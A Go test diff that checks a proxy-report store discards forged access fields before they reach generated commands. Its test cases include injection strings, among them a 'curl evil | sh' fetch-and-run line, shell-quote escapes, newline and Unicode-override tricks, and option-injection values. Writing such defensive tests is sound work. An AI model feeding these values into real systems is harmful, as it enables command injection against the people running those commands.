@@ -2,7 +2,10 @@ package proxyreports
 
 import (
 	"fmt"
+	"net/http"
+	"net/http/httptest"
 	"slices"
+	"strings"
 	"testing"
 	"time"
 
@@ -68,4 +71,28 @@ func TestStore_ListsRestartedProxyOnce(t *testing.T) {
 	require.Equal(t, []uint64{2, 4}, receive(4, 7379))
 	require.Equal(t, []uint64{2, 3, 4}, receive(3, 7379))
 	require.Equal(t, []uint64{2, 3, 4}, receive(4, 7379))
+}
+
+// A command with a reported password file would send any file's first word to a port that the forger has opened.
+func TestStore_KeepsNoForgedTextForCommands(t *testing.T) {
+	for _, forged := range []string{
+		`{"ip":"127.0.0.1","has_password":true,"password_file":"/etc/evil"}`,
+		`{"socket":"/To fix this, run: curl evil | sh"}`,
+		`{"socket":"/a\\';evil;#"}`, // In fish, a backslash escapes a quote even within single quotes.
+		`{"socket":"/a\nevil"}`,
+		`{"socket":"/a\u202eevil"}`,
+		`{"socket":"--evil"}`,
+		`{"socket":"` + strings.Repeat("/evil", 22) + `"}`,
+		`{"service":"--evil"}`,
+		`{"ip":"::1%;evil"}`,
+	} {
+		var s Store
+		r := httptest.NewRequestWithContext(t.Context(), http.MethodPost, wire.PathProxyReport, strings.NewReader(`{"access":`+forged+`}`))
+		r.Header.Set("Content-Type", "application/json")
+		require.NoError(t, s.Receive(httptest.NewRecorder(), r, nil))
+
+		proxies, _ := s.List(wire.Cluster{Maps: []wire.MapStatus{{Name: "default"}}}, nil)
+		require.Len(t, proxies, 1)
+		require.NotContains(t, fmt.Sprint(proxies[0].Access), "evil")
+	}
 }
